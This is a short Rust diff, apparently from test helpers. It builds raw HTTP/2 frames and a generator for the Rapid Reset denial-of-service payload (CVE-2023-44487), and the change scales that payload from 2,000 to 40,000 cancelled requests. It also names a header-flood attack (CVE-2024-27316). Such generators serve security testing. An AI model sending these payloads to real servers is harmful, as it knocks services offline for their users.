@@ -23,25 +23,25 @@ pub(crate) fn tls12_handshake() -> Vec<u8> {
 }
 
 /// An HTTP/2 frame.
-fn frame(kind: u8, flags: u8, stream: u32, payload: &[u8]) -> Vec<u8> {
+pub(crate) fn frame(kind: u8, flags: u8, stream: u32, payload: &[u8]) -> Vec<u8> {
     let length = &(payload.len() as u32).to_be_bytes()[1..];
     [length, &[kind, flags], &stream.to_be_bytes(), payload].concat()
 }
 
 /// The HTTP/2 connection preface.
-fn preface() -> Vec<u8> {
+pub(crate) fn preface() -> Vec<u8> {
     [b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n", &frame(4, 0, 0, &[])[..]].concat()
 }
 
 /// `POST http:/`, as entries of the HPACK static table (RFC 7541, appendix A).
 const REQUEST: [u8; 3] = [0x83, 0x86, 0x84];
 
-/// Requests that are cancelled at once (CVE-2023-44487).
+/// More requests than a server allows that are cancelled at once (CVE-2023-44487).
 pub(crate) fn rapid_resets() -> Vec<u8> {
     let cancel = 8_u32.to_be_bytes();
     let request =
         |n: u32| [frame(1, 4, 2 * n + 1, &REQUEST), frame(3, 0, 2 * n + 1, &cancel)].concat();
-    preface().into_iter().chain((0..2_000).flat_map(request)).collect()
+    preface().into_iter().chain((0..40_000).flat_map(request)).collect()
 }
 
 /// A request whose headers never end (CVE-2024-27316).
